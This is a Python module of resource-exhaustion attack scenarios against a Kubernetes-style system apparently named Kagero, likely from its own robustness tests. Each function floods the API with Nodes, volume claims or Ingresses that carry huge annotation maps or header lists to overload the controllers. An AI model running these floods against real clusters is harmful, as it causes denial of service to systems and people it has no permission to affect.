"""Attacks on the tasks that read the replicated state on every member: Ingresses, volumes and Nodes."""

import json
import time

NODES = "/api/v1/nodes"
INGRESSES = "/apis/networking.k8s.io/v1/namespaces/default/ingresses"
CLAIMS = "/api/v1/namespaces/default/persistentvolumeclaims"
CLASSES = "/apis/networking.k8s.io/v1/ingressclasses"
NGINX = "nginx.ingress.kubernetes.io/"
BACKEND = {"service": {"name": "web", "port": {"number": 80}}}
# An object with these annotations is slow to decode.
MANY_ANNOTATIONS = {f"{number:x}": "" for number in range(45_000)}


def create_many(attacker, path, body, count, seconds):
    """Creates copies of `body`, with a number in place of NUMBER."""
    text = json.dumps(body, separators=(",", ":"))
    attacker.repeat(lambda n: attacker.ask("POST", path, text.replace("NUMBER", str(n))), count, threads=3, seconds=seconds)


def claim(name, annotations):
    spec = {"storageClassName": "missing", "accessModes": ["ReadWriteOnce"], "resources": {"requests": {"storage": "1"}}}
    return {"metadata": {"name": name, "annotations": annotations}, "spec": spec}


def assigned_to(node):
    return {"volume.kubernetes.io/selected-node": f"n{node}", "volume.kubernetes.io/storage-provisioner": "rancher.io/local-path"}


def large_nodes_and_busy_ingress_ports(attacker):
    """60 Nodes have many annotations. Then an Ingress appears, and two nodes look for the node that has the ports."""
    create_many(attacker, NODES, {"metadata": {"name": "aNUMBER", "annotations": MANY_ANNOTATIONS}}, 60, 8)
    attacker.ask("POST", INGRESSES, {"metadata": {"name": "i"}, "spec": {"defaultBackend": BACKEND}})
    time.sleep(6)


def large_claims_read_again(attacker):
    """100 claims with many annotations mention a node. One more claim fails there, so the node reads all claims again."""
    create_many(attacker, CLAIMS, claim("cNUMBER", MANY_ANNOTATIONS | {"node": f"n{attacker.leader}"}), 100, 9)
    attacker.ask("POST", CLAIMS, claim("fails", assigned_to(attacker.leader)))
    time.sleep(8)


def large_claims_that_wait_for_data(attacker):
    """80 claims with many annotations ask one node to download data that does not exist."""
    annotations = MANY_ANNOTATIONS | assigned_to(attacker.leader) | {"kagero.dev/restore": "1"}
    create_many(attacker, CLAIMS, claim("cNUMBER", annotations), 80, 9)
    time.sleep(6)


def long_lists_of_ingresses_served_at_once(attacker):
    """150 Ingresses of another controller list 120,000 headers each. Then their class is deleted, so Kagero serves them."""
    attacker.must("POST", CLASSES, {"metadata": {"name": "other"}, "spec": {"controller": "example.com/other"}})
    annotations = {NGINX + "auth-url": "http://example.com/", NGINX + "auth-response-headers": "a," * 120_000}
    body = {"metadata": {"name": "iNUMBER", "annotations": annotations}, "spec": {"ingressClassName": "other", "defaultBackend": BACKEND}}
    create_many(attacker, INGRESSES, body, 150, 8)
    attacker.must("DELETE", f"{CLASSES}/other")
    time.sleep(10)
